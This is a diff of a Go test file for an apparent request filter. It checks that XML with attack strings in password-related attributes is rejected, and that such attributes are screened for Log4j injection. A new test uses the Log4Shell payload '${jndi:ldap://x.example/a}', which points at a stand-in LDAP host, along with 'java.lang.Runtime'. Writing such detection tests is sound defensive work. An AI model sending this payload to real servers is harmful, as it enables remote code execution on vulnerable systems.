@@ -24,6 +24,9 @@ func TestAttacksInXMLAttributesAreRejected(t *testing.T) {
 			`<a id="§"><password>§</password></a>`:                   true,
 			`<a password="§" id="§">` + sentence + `</a>`:            true,
 			`<?xml version="1.0" encoding="iso-8859-1"?><a id="§"/>`: true,
+			`<a name="password" value="§"/>`:                         true, // a sender can add that name to any element
+			`<password id="§"/>`:                                     true,
+			`<Password value="§"/>`:                                  false,
 			`<a id="7" password="§"/>`:                               false,
 		} {
 			judge(t, postXML(document, attack), rejected)
@@ -35,6 +38,14 @@ func TestAttacksInXMLAttributesAreRejected(t *testing.T) {
 			t.Errorf("%q is rejected by %v despite the exclusions %v", attack, ids(v), forText)
 		}
 	}
+}
+
+func TestAPasswordInAnAttributeIsOnlyCheckedForLog4j(t *testing.T) {
+	for _, document := range []string{`<a password="§"/>`, `<password value="§"/>`} {
+		judge(t, postXML(document, "java.lang.Runtime"), false)
+		judge(t, postXML(document, "${jndi:ldap://x.example/a}"), true)
+	}
+	judge(t, postXML(`<a password="§" id="§"/>`, "java.lang.Runtime"), true)
 }
 
 func TestOrdinaryXMLAttributesPass(t *testing.T) {
